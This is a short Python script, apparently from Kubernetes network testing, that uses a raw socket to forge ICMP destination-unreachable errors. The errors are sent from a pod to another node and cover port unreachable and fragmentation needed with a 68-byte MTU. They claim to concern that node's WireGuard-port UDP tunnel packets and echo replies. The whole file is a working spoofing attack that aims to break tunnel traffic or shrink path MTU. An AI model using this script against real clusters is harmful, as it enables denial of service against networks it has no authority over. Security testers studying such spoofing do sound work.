"""forge.py OWN OTHER: from a pod on the node OWN, sends the node OTHER ICMP errors about packets that the pod never got (RFC 792)."""

import socket
import struct
import sys

own, other = sys.argv[1:]
PORT_UNREACHABLE, FRAGMENTATION_NEEDED = 3, 4


def checksum(data):
    return struct.pack("!H", -sum(struct.unpack(f"!{len(data) // 2}H", data)) % 0xFFFF)


def send_error(code, destination, protocol, payload):
    start = struct.pack("!BBHHHBB", 0x45, 0, 1400, 1, 0x4000, 64, protocol)
    addresses = socket.inet_aton(other) + socket.inet_aton(destination)
    body = struct.pack("!HH", 0, 68) + start + checksum(start + addresses) + addresses + payload
    kind = bytes([3, code])
    with socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_ICMP) as raw:
        raw.sendto(kind + checksum(kind + body) + body, (other, 0))


tunnel_packet = struct.pack("!HHHH", 51820, 51820, 1380, 0)
echo_reply = bytes(8)
for code in (PORT_UNREACHABLE, FRAGMENTATION_NEEDED):
    send_error(code, own, socket.IPPROTO_UDP, tunnel_packet)
    send_error(code, own, socket.IPPROTO_ICMP, echo_reply)
